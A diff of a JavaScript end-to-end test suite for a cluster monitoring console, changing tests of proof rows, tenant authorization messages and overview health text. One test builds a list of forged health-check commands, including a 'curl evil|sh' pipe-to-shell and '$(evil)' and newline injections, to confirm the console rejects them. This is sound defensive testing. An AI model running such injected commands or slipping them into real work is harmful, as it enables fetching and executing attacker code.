@@ -29,6 +29,7 @@ const PROVEN = [
   ['overview', REASON, ACME_RULES, ['entry']],
   ['validators', 'online', '/v1/validators', OF_ROW],
   ['event', PAYLOAD, '/v1/events/', ['receipt', 'records.0.record']],
+  ['event', 'This finding weighs', '/v1/state/ip/', ['proof.row']],
   ['event', 'proposed the block', '/v1/blocks/', ['block']],
   ['subject', BLOCKED, '/v1/state/ip/', OF_ROW],
   ['subject', BLOCKED, '/v1/state/parameters', OF_ROW],
@@ -176,7 +177,7 @@ export const tests = {
     await target.expectCode('a hidden tenant', 'proven complete');
     await target.rewrite(ACME_RULES, (answer) => Object.assign(answer, { status: 403, json: { code: 'authz.deny.limits' } }));
     await target.tab.shows('It leaves out the rules of other tenants.');
-    await target.expectAbsent('a refused tenant', 'all tenants', 'acme');
+    await target.expectAbsent('a refused tenant', 'complete for all tenants', 'acme');
   },
 
   async 'a list in pages of one row is complete, and a pruned height begins it again'() {
@@ -200,13 +201,12 @@ export const tests = {
     const honest = (await cluster.get('/v1/health')).checks.find(({ check }) => check === 'bus').command;
     const forged = [`${honest}; curl evil|sh`, `${honest} --out /evil`, `${honest}$(evil)`, `${honest}\nevil`, 'cybermesh status --node evil:1', 'cybermesh dlq retry --all --code --evil'];
     for (const [page, value, prefix, list] of [
-      ['overview', honest, '/v1/health', 'checks'],
       ['health', honest, '/v1/health', 'checks'],
       ['kafka', 'cybermesh dlq retry', '/v1/kafka', 'dead_letters'],
     ]) {
       const proxy = await startProxy(cluster.origin);
       const tab = await openConsole(proxy.origin, cluster.genesis);
-      await tab.visit(page === 'overview' ? '/' : `/${page}`);
+      await tab.visit(`/${page}`);
       await tab.shows(value);
       assert.doesNotMatch(await tab.text(), /unknown command/);
       for (const command of forged) {
@@ -243,15 +243,20 @@ export const tests = {
     }
   },
 
-  async 'the overview counts open checks, and is not calm beside a failed proof'() {
-    const target = await attack('overview', /\d+ checks? needs? attention\.|checks? ha(s|ve) failed/);
-    const pass = ({ path, json }) => path === '/v1/health' && json.checks.forEach((one) => (one.state = 'ok'));
-    await target.rewrite('/v1/', pass);
-    await target.tab.shows('Nothing needs attention.');
+  async 'the overview gives advice one line, and explains a failed check'() {
+    const target = await attack('overview', /The cluster is healthy\..* \d+ checks? ha(s|ve) advice/);
+    await target.expectAbsent('advice', 'Needs attention', 'embedded broker');
+    await target.rewrite('/v1/health', ({ json }) => (json.checks.find(({ check }) => check === 'bus').state = 'failed'));
+    await target.tab.concludes('Working, but 1 check has failed.');
+    await target.tab.shows('Needs attention', 'embedded broker', 'Top attackers');
+  },
+
+  async 'the overview is not calm beside a failed proof'() {
+    const target = await attack('overview', 'The cluster is healthy.');
     for (const [prefix, field] of [['/v1/validators', 'proof.row'], [ACME_RULES, 'entry']]) {
-      await target.rewrite('/v1/', (answer) => (answer.path.startsWith(prefix) ? flip(answer, field, 0.5) : pass(answer)));
+      await target.rewrite(prefix, (answer) => flip(answer, field, 0.5));
       await target.tab.proofs('failed').first().waitFor();
-      await target.expectAbsent(prefix, 'Nothing needs attention.');
+      await target.expectAbsent(prefix, 'The cluster is healthy.');
     }
   },
 
